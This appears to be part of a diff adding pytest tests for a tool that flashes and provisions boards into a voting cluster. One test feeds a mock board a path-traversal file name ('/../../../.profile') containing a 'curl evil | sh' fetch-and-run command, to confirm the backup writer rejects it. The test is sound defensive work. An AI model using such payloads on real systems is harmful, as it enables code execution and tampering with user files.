+    other = plug_in(boards, "board2")
+
+    file = tmp_path / "new.toml"
+    # The first board gets id 1, but its cable is pulled before it gets its config.
+    with unittest.mock.patch.object(provision, "forget", side_effect=BoardError("it is gone")):
+        assert not flash.Flasher(file, FakeReporter()).run([port])
+    assert flash.Flasher(file, FakeReporter()).run([other])
+    assert ClusterConfig.load(file).nodes == [2]
+    assert config_at(other)["voters"] == [2]
+
+    # When the first board is flashed after all, it has to join the existing cluster.
+    assert flash.Flasher(file, FakeReporter()).run([port])
+    assert config_at(port)["voters"] == []
+
+
+def test_concurrent_runs_create_one_cluster(boards, file):
+    """Just before run 1 provisions its board, run 2 starts and completes."""
+    connected_ports = [plug_in(boards, name) for name in ("board1", "board2")]
+    first_flasher = flash.Flasher(file, FakeReporter())
+    provision_one = first_flasher._provision
+
+    def provision_after_second_run(*arguments):
+        assert flash.Flasher(file, FakeReporter()).run(connected_ports[1:])
+        return provision_one(*arguments)
+
+    first_flasher._provision = provision_after_second_run
+    assert first_flasher.run(connected_ports[:1])
+
+    cluster = ClusterConfig.load(file)
+    assert [(board.id, board.is_ready) for board in cluster.boards] == [(1, True), (2, True)]
+
+    # Node 2 was provisioned first, so it is the only initial voter. Node 1 has to join, so its
+    # config lists no voters.
+    voters = [config_at(port)["voters"] for port in connected_ports]
+    assert cluster.nodes == [2]
+    assert voters == [[], [2]]
+
+
+def test_brief_disconnect_does_not_mark_a_board_as_wiped(boards, file, port, reporter, monkeypatch):
+
+    def unplug_and_read_config(board):
+        boards.unplug("board1")
+        return config_of(board)
+
+    config_of = provision.config_of
+    monkeypatch.setattr(provision, "config_of", unplug_and_read_config)
+
+    assert not flash.Flasher(file, reporter).run([port])
+    assert "is gone: plug it in again" in reporter.lines[-1]
+    assert not ClusterConfig.load(file).boards[0].was_erased
+
+
+def test_board_swapped_at_a_port_is_not_provisioned_as_the_original(boards, file, port, reporter):
+    other = plug_in(boards, "board2")
+    flasher = flash.Flasher(file, reporter)
+    register = flasher._register_boards
+
+    def swap_and_register(identities, ports):
+        # The first board has been identified by now. From here on, its port leads to the other
+        # board.
+        port.name = other.name
+        return register(identities)
+
+    flasher._register_boards = swap_and_register
+    assert not flasher.run([port])
+    assert "another board is at" in reporter.lines[-1]
+
+    with serial.SerialBoard(port.name) as board:
+        assert "/raftnow-config.json" not in board.files()
+
+
+def test_path_traversal_in_a_board_backup_is_rejected(tmp_path):
+    hostile_board = unittest.mock.Mock(port="/dev/ttyX")
+    hostile_board.files.return_value = {"/../../../.profile": ""}
+    hostile_board.read.return_value = b"curl evil | sh"
+    image_writer = ImageWriter(tmp_path / "deep" / "cluster.toml", FakeReporter())
+
+    with pytest.raises(BoardError, match="leads out of"):
+        image_writer.save(hostile_board, provision.BoardIdentity("0123456789ab", ""))
+    assert not [path for path in tmp_path.rglob("*") if path.is_file()]
+
+
+def test_flash_sets_name_and_vote_and_keeps_them(file):
+    shed, unnamed = (provision.BoardIdentity(f"0123456789a{n}", "") for n in (1, 2))
+    flash.Flasher(file, FakeReporter(), name="shed", vote=False)._register_boards([shed])
+    cluster = flash.Flasher(file, FakeReporter())._register_boards([shed, unnamed])
+    # The second run had no options, so the node "shed" keeps its settings from the first run.
+    assert [cluster.own_settings(node) for node in (1, 2)] == [{"name": "shed", "vote": False}, {}]
+
+    config = Config(ClusterConfig.load(file).node_config(1))
+    assert (config.name, config.settings.vote) == ("shed", False)
+
+    # Both boards are flashed in one run, but the shed (node 1) must not vote.
+    flasher = flash.Flasher(file, FakeReporter())
+    flasher.chips = {shed.chip, unnamed.chip}
+    initial_voters = flasher._save_entry(cluster.boards[0]).nodes
+    assert initial_voters == [2]
+
+
+def test_capacity_can_be_chosen_only_when_the_cluster_is_created(file):
+    board = provision.BoardIdentity("0123456789ab", "")
+    flasher = flash.Flasher(file, FakeReporter(), bytes_max=6000)
+    # Create the cluster with this one board, without flashing it.
+    flasher.chips = {board.chip}
+    (entry,) = flasher._register_boards([board]).boards
+    cluster = flasher._save_entry(entry)
+
+    assert Config(cluster.node_config(1)).bytes_max == 6000
+    with pytest.raises(ClusterError, match="cannot be changed, so leave it at 6000"):
+        flash.Flasher(file, FakeReporter(), bytes_max=4500)._register_boards([board])
+    assert ClusterConfig.load(file).bytes_max == 6000
+
+
+@pytest.mark.parametrize(
+    ("name", "boards", "error"),
+    [
+        ("shed", [2], "nodes 1 and 2 cannot both have the name 'shed'"),
+        ("a/b", [2], "use only letters"),
+        ("porch", [1, 2], "a name is for one node"),
+        (None, range(1, 22), "a cluster has 1 to 20 nodes, not 21"),
+    ],
+)
+def test_flash_rejects_bad_names_and_too_many_nodes(file, name, boards, error):
+    """Board 1 is registered as "shed". Registering the `boards` with `name` must then fail."""
+    first, *others = (provision.BoardIdentity(f"{n:012x}", "") for n in (1, *boards))
+    flash.Flasher(file, FakeReporter(), name="shed")._register_boards([first])
+    before = file.read_bytes()
+
+    with pytest.raises((BoardError, ClusterError), match=error):
+        flash.Flasher(file, FakeReporter(), name=name)._register_boards(others)
+    assert file.read_bytes() == before
